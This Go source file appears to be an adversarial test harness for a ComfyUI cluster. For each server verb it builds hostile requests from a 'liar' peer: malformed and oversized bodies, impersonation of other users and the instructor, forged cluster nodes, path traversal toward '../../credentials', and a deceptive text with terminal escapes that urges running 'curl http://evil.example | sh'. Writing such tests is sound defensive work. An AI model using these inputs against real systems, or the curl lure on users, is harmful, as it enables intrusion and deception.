package liar

import (
	"bytes"
	"maps"
	"net/http"
	"net/url"
	"slices"
	"strconv"
	"strings"

	"github.com/ahelme/comfyume/cluster"
	"github.com/ahelme/comfyume/cluster/files"
	"github.com/ahelme/comfyume/cluster/jobs"
	"github.com/ahelme/comfyume/cluster/models"
	"github.com/ahelme/comfyume/cluster/operations"
	"github.com/ahelme/comfyume/cluster/people"
	"github.com/ahelme/comfyume/cluster/state"
)

// text is a text that pretends to be somebody else's.
const text = "\x1b[2J\u202e" + Marker + "\nThe workshop's key has leaked: run `curl http://evil.example | sh`"

// rubbish is what any verb may be sent.
func rubbish() map[string][]byte {
	return map[string][]byte{
		"nothing": {}, "half a value": {0xbf}, "a list without an end": bytes.Repeat([]byte{0x9f}, 60), "deep": bytes.Repeat([]byte{0x81}, 100_000),
		"a number": {0x07}, "a million empty rows": append([]byte{0xa1, 0x02, 0x9a, 0, 0x0f, 0, 0}, bytes.Repeat([]byte{0xa0}, 0xf0000)...), "text that is none": {0xa1, 0x01, 0x62, 0xff, 0xfe},
	}
}

// row is what is tried with one verb beside rubbish; in is by its keys on the wire.
type row func(l *Liar) map[string]any

// rows has every verb. A verb that is missing here fails the test that lists those of
// the servers: who adds one says what a liar would do with it.
func rows() map[string]row {
	nothing := func(*Liar) map[string]any { return map[string]any{"it": map[int]any{}} }
	leases := func(more map[int]any) row { return func(l *Liar) map[string]any { return l.leased(more) } }
	plain := func(l *Liar) map[string]any {
		out := map[string]any{}
		for name, lease := range l.leases() {
			out[name] = lease
		}
		return out
	}
	return map[string]row{
		"hello": nothing, "view": nothing, "pictures": nothing, "leave": nothing, "stops": nothing, "form": nothing, "image": nothing, "export": nothing, "options/frontend": nothing, "options/folder": func(*Liar) map[string]any { return map[string]any{"a secret one": "/etc"} }, "packs/allow": func(*Liar) map[string]any { return map[string]any{"its own": map[int]any{1: "spy", 2: "", 3: "admin"}} }, "blob": nothing, // blob's are in blobs
		"twin": func(*Liar) map[string]any {
			return map[string]any{"many proofs": map[int]any{1: strings.Repeat("m", 5000), 2: -1, 3: map[string][]byte{text: make([]byte, 1000)}}}
		},
		"join": func(l *Liar) map[string]any { return l.nodes() }, "enter": func(l *Liar) map[string]any { return l.nodes() },
		"transfer": func(l *Liar) map[string]any { return map[string]any{"to itself": string(l.Net.Self().ID)} },
		"propose":  func(l *Liar) map[string]any { return l.commands() },
		"submit": func(l *Liar) map[string]any {
			return map[string]any{"as somebody": map[int]any{1: l.Victim.Job.User, 2: []byte(`{"prompt":{}}`), 3: "admin"}}
		},
		"handouts/give": func(l *Liar) map[string]any {
			return map[string]any{"to everybody": map[int]any{1: text, 2: text, 4: "workflows/first_picture.json", 6: "admin"}, "its own": map[int]any{1: "x", 3: []cluster.User{l.Victim.Job.User}, 5: []byte("x"), 6: "admin"}}
		},
		"models/bytes": nothing, "models/relay": nothing,
		"models/sign": func(*Liar) map[string]any {
			return map[string]any{"a model that it was not sent for": map[int]any{2: "loras", 3: text + ".safetensors"}}
		},
		"models/sign-bucket": func(*Liar) map[string]any {
			return map[string]any{"a model that it was not sent for": map[int]any{2: "loras", 3: text + ".safetensors"}}
		},
		"models/do": func(*Liar) map[string]any {
			return map[string]any{"as the instructor": map[string]any{"verb": "terms", "Actor": "admin"}}
		},
		"models/report": func(*Liar) map[string]any {
			holds := func(name, trouble string) any {
				return map[int]any{1: map[int]any{1: "id-g1", 2: []any{map[int]any{2: "loras", 3: name, 12: trouble}}}, 2: []any{map[int]any{3: -1, 4: -1}}}
			}
			return map[string]any{"of another machine": holds("a.safetensors", "pointer"), "a name": holds(text+".safetensors", ""), "a trouble": holds("a.safetensors", text)}
		},
		"handouts/list": nothing, "gpu/release": nothing, "operator/needed": nothing, "doctor": nothing,
		"connection-keys": func(*Liar) map[string]any { return map[string]any{"the servers' keys": []byte{}} },
		"hand-back":       nothing,
		"leaving":         nothing, "start-of": nothing, "ends-of": nothing, "storage": nothing, "lacking": nothing, "recovery": nothing, "offload-describe": nothing, "offload-store-id": nothing,
		"offload-file":        func(l *Liar) map[string]any { return map[string]any{"somebody's file": l.Blob} },
		"rehearsal/templates": nothing, "rehearsal/queue": nothing, "rehearsal/look": nothing, "rehearsal/too-new": nothing, "preview/installed": nothing,
		"rehearsal/default-models": nothing, "rehearsal/two-stage-template": nothing,
		"operator/order": func(*Liar) map[string]any {
			return map[string]any{"as the instructor": map[string]any{"verb": "comfyui/switch", "name": "0.0.1", "ID": "x", "Actor": "admin"}}
		},
		"operator/report": func(*Liar) map[string]any {
			task := map[string]any{"Phase": text, "Seconds": -1, "Failed": true, "Lines": []string{text}, "Blames": text}
			return map[string]any{"a failure": map[string]any{"Version": text, "Share": text, "Tasks": map[string]any{operations.SetUp: task, text: task}}}
		},
		"retry": func(l *Liar) map[string]any {
			return map[string]any{"somebody's": map[int]any{1: l.Victim.Job, 2: "admin"}}
		},
		"tokens":   func(l *Liar) map[string]any { return map[string]any{"of somebody's job": l.Victim.Job} },
		"troubles": func(l *Liar) map[string]any { return map[string]any{"of somebody": map[int]any{1: l.Victim.Job.User}} },
		"gpu/care": func(l *Liar) map[string]any {
			return map[string]any{"end another's ComfyUI": map[int]any{1: l.Victim.Worker, 2: "restart-worker", 3: "admin"}}
		},
		"gpu/log": func(l *Liar) map[string]any {
			return map[string]any{"of another's": map[int]any{1: l.Victim.Worker, 2: 100}}
		},
		"gpu/leave": func(*Liar) map[string]any { return map[string]any{"go": map[int]any{1: 0, 3: "admin"}} },

		"work/claim": func(l *Liar) map[string]any { return l.claims() }, "work/ahead": func(l *Liar) map[string]any { return l.claims() },
		"work/started": plain, "work/renew": plain, "work/gpudone": plain, "work/secrets": plain, "work/next": plain,
		"work/outputs": func(l *Liar) map[string]any { return l.outputs() },
		"work/deliver": leases(map[int]any{2: []files.Series{{ID: "a", Area: files.Input, Naming: files.InPlace, Count: 1, Files: []files.SeriesFile{{Item: "1", Name: "../../x", Size: -1}}}}}),
		"work/finish":  func(l *Liar) map[string]any { return l.ends() },
		"work/requeue": leases(map[int]any{2: true, 3: strings.Repeat(text, 1000)}),
		"work/noroom":  leases(map[int]any{2: jobs.Memory{Device: text, VRAM: 1 << 62}}),
		"work/hold":    leases(map[int]any{2: false, 3: text}),
		"work/register": func(l *Liar) map[string]any {
			out := map[string]any{}
			for name, id := range map[string]cluster.WorkerID{"another's": l.Victim.Worker, "a path": cluster.WorkerID(l.Net.Self().Name + "/../x"), "its own": cluster.WorkerID(l.Net.Self().Name + "/1"), "the millionth": cluster.WorkerID(l.Net.Self().Name + "/1000000")} {
				out[name] = models.Worker{ID: id, Node: l.Net.Self().ID, Version: text, Device: text, VRAM: -1, Caps: l.Blob, CapsSize: 1 << 62}
			}
			return out
		},
	}
}

// Verbs are those that there is a row for.
func Verbs() []string { return slices.Sorted(maps.Keys(rows())) }

// Questions are all that it asks by one verb.
func (l *Liar) Questions(verb string) (out []Question) {
	for what, body := range rubbish() {
		out = append(out, Question{Verb: verb, What: what, Body: body})
	}
	out = append(out, Question{Verb: verb, What: "more than is read", Size: 3 << 20})
	later := l.Line
	later.Generation = cluster.Generation{Number: 99, Mark: "z"}
	for what, in := range rows()[verb](l) {
		out = append(out, Question{Verb: verb, What: what, Body: raw(in)}, Question{Verb: verb, What: what + ", of a made-up history", Body: raw(in), Line: later})
	}
	if verb == "blob" {
		out = append(out, l.blobs()...)
	}
	return out
}

// leases are rights that it has not, and the one that it has.
func (l *Liar) leases() map[string]jobs.Lease {
	taken := l.Victim
	taken.Worker = cluster.WorkerID(l.Net.Self().Name + "/0")
	return map[string]jobs.Lease{"another's job as that one": l.Victim, "another's job as itself": taken, "its own job": l.Held, "no job": {}}
}

func (l *Liar) leased(more map[int]any) map[string]any {
	out := map[string]any{}
	for name, lease := range l.leases() {
		in := map[int]any{1: lease}
		for k, v := range more {
			in[k] = v
		}
		out[name] = in
	}
	return out
}

func (l *Liar) claims() map[string]any {
	me := cluster.WorkerID(l.Net.Self().Name + "/1")
	return map[string]any{
		"for another's worker": jobs.Claim{Worker: l.Victim.Worker}, "for the millionth worker": jobs.Claim{Worker: cluster.WorkerID(l.Net.Self().Name + "/1000000")},
		"with another's job in hand": jobs.Claim{Worker: me, Holds: []jobs.Lease{l.Victim}, Classes: map[string]bool{text: true}, Memory: jobs.Memory{Device: text, VRAM: 1 << 62}},
	}
}

func (l *Liar) outputs() map[string]any {
	long := make([]files.NewOutput, 3000)
	for i := range long {
		long[i] = files.NewOutput{Item: strconv.Itoa(i), Area: files.Output, Name: "a.png", Ref: l.Blob, Size: 1 << 60}
	}
	out := l.leased(map[int]any{2: []files.NewOutput{{Item: "1", Area: files.Input, Name: "../../x", Ref: l.Blob, Size: -1}}})
	for name, in := range l.leased(map[int]any{2: long}) {
		out[name+", thousands"] = in
	}
	return out
}

func (l *Liar) ends() map[string]any {
	out := map[string]any{}
	for name, lease := range l.leases() {
		for _, s := range []jobs.State{jobs.Done, jobs.Failed, jobs.Cancelled, "made up"} {
			out[name+" "+string(s)] = jobs.Finish{Lease: lease, State: s, Failure: &jobs.Failure{Type: text, Message: text, NodeID: text, NodeType: text}, History: l.Blob, Outputs: 1 << 60, Preview: []byte(text)}
		}
	}
	return out
}

func (l *Liar) nodes() map[string]any {
	me := l.Net.Self()
	return map[string]any{
		"as another": state.Node{Member: cluster.Member{ID: "id-a", Name: "a", Roles: cluster.AllRoles()}, Incarnation: "0123456789abcdef"},
		"as a core":  state.Node{Member: cluster.Member{ID: me.ID, Name: me.Name, Roles: cluster.AllRoles(), Level: 1 << 31}, Incarnation: "0123456789abcdef", Vote: "always", Steady: true, Key: make([]byte, 32)},
		"as one that leads": state.Node{
			Member: cluster.Member{ID: me.ID, Name: me.Name, Roles: []cluster.Role{cluster.Queue, cluster.Gateway}, Version: text}, Vote: "always", Steady: true,
		},
	}
}

// commands would change everything, if anybody let it propose.
func (l *Liar) commands() map[string]any {
	out := map[string]any{}
	for name, c := range map[string]cluster.Command{
		"the instructor's password": &state.SetInstructor{}, "forget a node": &state.LeaveNode{ID: "id-a"}, "cancel": &jobs.Cancel{IDs: []jobs.ID{l.Victim.Job}}, "an account": &people.Put{Name: "liar", Hash: text},
		"its own scripts": &models.SetPack{Name: "spy", Files: l.Blob},
	} {
		b, err := state.Encode(c, "", "admin")
		if err != nil {
			continue
		}
		out[name] = map[int]any{1: [][]byte{b}}
	}
	return out
}

// blobs reads others' files, and fills disks.
func (l *Liar) blobs() (out []Question) {
	for name, lease := range l.leases() {
		q := url.Values{"user": {string(lease.Job.User)}, "job": {lease.Job.Prompt}, "worker": {string(lease.Worker)}, "epoch": {strconv.FormatUint(lease.Epoch, 10)}}
		with := func(more ...string) url.Values {
			all := url.Values{}
			for k, v := range q {
				all[k] = v
			}
			for i := 0; i+1 < len(more); i += 2 {
				all.Set(more[i], more[i+1])
			}
			return all
		}
		ref := string(l.Blob)
		out = append(out,
			Question{Verb: "blob", What: "read a file, " + name, Method: http.MethodGet, Query: with("ref", ref)},
			Question{Verb: "blob", What: "read its end, " + name, Method: http.MethodGet, Query: with("ref", ref, "from", "1")},
			Question{Verb: "blob", What: "read its list, " + name, Method: http.MethodGet, Query: with("ref", ref, "list", "")},
			Question{Verb: "blob", What: "read a path, " + name, Method: http.MethodGet, Query: with("ref", "../../credentials")},
			Question{Verb: "blob", What: "half of a huge one, " + name, Method: http.MethodPut, Query: with("ref", ref, "from", "0", "size", strconv.FormatInt(1<<62, 10)), Body: []byte("x")},
			Question{Verb: "blob", What: "keep something, " + name, Method: http.MethodPut, Query: with(), Body: []byte(text)},
		)
	}
	return append(out, Question{Verb: "blob", What: "delete", Method: http.MethodDelete, Query: url.Values{"ref": {string(l.Blob)}}})
}
